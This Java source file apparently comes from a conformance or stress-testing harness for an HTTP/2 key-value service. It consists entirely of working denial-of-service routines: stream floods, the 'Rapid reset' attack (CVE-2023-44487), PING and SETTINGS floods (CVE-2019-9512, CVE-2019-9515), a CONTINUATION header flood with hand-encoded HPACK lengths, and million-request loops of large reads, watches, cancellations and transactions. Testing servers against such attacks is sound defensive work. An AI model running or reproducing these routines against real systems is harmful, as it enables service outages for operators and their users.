package io.garboard.conformance.attack;

import io.garboard.conformance.harness.Http2Frames;
import java.io.IOException;
import java.nio.ByteBuffer;
import java.util.Arrays;

/** What can be done on one HTTP/2 connection. Most of it goes on until somebody closes that, which is an IOException. */
final class Abuses {

    private static final int STREAMS = 50_000;
    private static final int SOME_STREAMS = 9_000;
    private static final int SOME_VALUES = 8;
    /** On one connection; then the next one goes on. */
    private static final int MOST_REQUESTS = 1_000_000;

    private static final int ANNOUNCED_BYTES = 1_500_000;
    private static final int SENT_BYTES = 1_400_000;
    private static final int UNFINISHED_MESSAGES = 1_000;
    private static final long PATIENCE_MILLIS = 50;

    private static final int UNANSWERED_TRANSACTIONS = 4;

    private static final short INITIAL_WINDOW_SIZE = 4;
    private static final int WINDOWS = 1 << 16;
    private static final int CONTINUATIONS = 64;

    private Abuses() {}

    static void openStreams(AttackConnection connection) throws IOException, InterruptedException {
        for (int i = 0; i < STREAMS; i++) {
            connection.open(i % 2 == 0 ? Requests.RANGE : Requests.WATCH);
        }
        connection.flush();
        connection.answers().awaitClosed();
    }

    /** No more than one connection may have, on each of many. */
    static void openSomeStreams(AttackConnection connection) throws IOException {
        for (int i = 0; i < SOME_STREAMS; i++) {
            connection.open(Requests.WATCH);
        }
        connection.flush();
    }

    /** "Rapid reset", CVE-2023-44487. */
    static void resetStreams(AttackConnection connection) throws IOException {
        for (int i = 0; i < MOST_REQUESTS; i++) {
            connection.reset(connection.open(Requests.WATCH));
        }
    }

    /** As many messages as the server takes the beginnings of. */
    static void beginMessages(AttackConnection connection) throws IOException, InterruptedException {
        for (int i = 0; i < UNFINISHED_MESSAGES; i++) {
            connection.beginMessage(connection.open(Requests.RANGE), ANNOUNCED_BYTES, SENT_BYTES, PATIENCE_MILLIS);
        }
        connection.answers().awaitClosed();
    }

    /** A few on each of many connections. */
    static void beginSomeMessages(AttackConnection connection) throws IOException, InterruptedException {
        for (int i = 0; i < 10; i++) {
            connection.beginMessage(connection.open(Requests.RANGE), ANNOUNCED_BYTES, SENT_BYTES, PATIENCE_MILLIS);
        }
    }

    /** Values of a megabyte. */
    static void get(AttackConnection connection) throws IOException {
        for (int i = 0; i < MOST_REQUESTS; i++) {
            connection.call(Requests.RANGE, Requests.get(Victim.LARGE_KEY));
            connection.flush();
        }
    }

    /** More than the sockets hold, and no more. */
    static void getSome(AttackConnection connection) throws IOException {
        for (int i = 0; i < SOME_VALUES; i++) {
            connection.call(Requests.RANGE, Requests.get(Victim.LARGE_KEY));
        }
        connection.flush();
    }

    static void list(AttackConnection connection) throws IOException {
        for (int i = 0; i < MOST_REQUESTS; i++) {
            connection.call(Requests.RANGE, Requests.EVERYTHING);
            connection.flush();
        }
    }

    static void watch(AttackConnection connection) throws IOException {
        for (int i = 0; i < MOST_REQUESTS; i++) {
            connection.send(connection.open(Requests.WATCH), Requests.ALL_THAT_EVER_HAPPENED, 0);
            connection.flush();
        }
    }

    static void cancelLists(AttackConnection connection) throws IOException {
        for (int i = 0; i < MOST_REQUESTS; i++) {
            connection.reset(connection.call(Requests.RANGE, Requests.EVERYTHING));
            connection.flush();
        }
    }

    static void cancelMetrics(AttackConnection connection) throws IOException {
        for (int i = 0; i < MOST_REQUESTS; i++) {
            connection.reset(connection.get(Requests.METRICS));
            connection.flush();
        }
    }

    static void transact(AttackConnection connection) throws IOException, InterruptedException {
        for (int i = 0; i < MOST_REQUESTS; i++) {
            connection.call(Requests.TXN, Requests.EVERYTHING_A_HUNDRED_TIMES);
            connection.flush();
            if (!connection.answers().awaitEnded(i + 1 - UNANSWERED_TRANSACTIONS)) {
                return;
            }
        }
    }

    /** CVE-2019-9512: each wants an answer. */
    static void ping(AttackConnection connection) throws IOException {
        while (true) {
            connection.write(Http2Frames.PING, 0, 0, new byte[8]);
        }
    }

    /** CVE-2019-9515: each wants an answer, and changes every stream's window. */
    static void changeSettings(AttackConnection connection) throws IOException {
        connection.open(Requests.WATCH);
        for (int i = 0; ; i = (i + 1) % WINDOWS) {
            connection.write(Http2Frames.SETTINGS, 0, 0, AttackConnection.setting(INITIAL_WINDOW_SIZE, i));
        }
    }

    /** One header of a megabyte after the other, and nothing else can come in between. */
    static void sendHugeHeaders(AttackConnection connection) throws IOException {
        byte[] value = new byte[Http2Frames.MAX_FRAME_BYTES];
        Arrays.fill(value, (byte) 'a');
        // RFC 7541, sections 6.2.2 and 5.1: not indexed, a name of one byte, and a length of 127 and what 21 bits say.
        int length = (CONTINUATIONS + 1) * value.length - 7 - 127;
        byte[] beginning = value.clone();
        ByteBuffer.wrap(beginning)
                .put((byte) 0)
                .put((byte) 1)
                .put((byte) 'x')
                .put((byte) 127)
                .put((byte) (length | 128))
                .put((byte) (length >> 7 | 128))
                .put((byte) (length >> 14));
        for (int stream = 1; stream < MOST_REQUESTS; stream += 2) {
            connection.write(Http2Frames.HEADERS, 0, stream, beginning);
            for (int i = 1; i <= CONTINUATIONS; i++) {
                int flags = i == CONTINUATIONS ? Http2Frames.END_HEADERS : 0;
                connection.write(Http2Frames.CONTINUATION, flags, stream, value);
            }
        }
    }
}
